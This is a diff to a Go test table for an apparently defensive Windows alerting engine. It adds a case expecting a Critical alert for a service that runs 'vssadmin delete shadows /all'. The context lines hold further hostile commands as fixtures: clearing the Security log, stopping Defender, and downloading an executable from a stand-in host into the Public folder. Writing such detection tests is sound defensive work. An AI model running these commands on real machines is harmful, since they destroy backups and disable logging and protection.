@@ -251,6 +251,10 @@ func TestRoutineOnWindowsIsLowUnlessSomethingIsOdd(t *testing.T) {
 		{"a batch file in ProgramData adds one", alert.Medium, batch(`C:\ProgramData\IT\a.bat`, newAdmin)},
 		{"a module could clear a log", alert.Low, script("", "if ($clear) { Clear-EventLog -LogName $name }")},
 		{"a branch clears the Security log", alert.Medium, script("", "if ($clear) { Clear-EventLog -LogName Security }")},
+		{"a service's branch deletes the backups", alert.Critical, func(l *commandLog) {
+			command := `powershell -c "if ($a) { vssadmin delete shadows /all }"`
+			l.addWindowsEvent("System", 7045, map[string]any{"ServiceName": "a", "ImagePath": command})
+		}},
 		{"a branch stops Defender", alert.Medium, script("", "if (Test-Path $a) { "+defenderOff+" }")},
 		{"a program is fetched into Public", alert.Medium, script(file, `iwr https://a.example/u.exe -OutFile C:\Users\Public\u.exe`)},
 		{"the site's script runs code from GitHub", alert.Low, script(file, fromGitHub+"a/b/main/i.ps1)")},
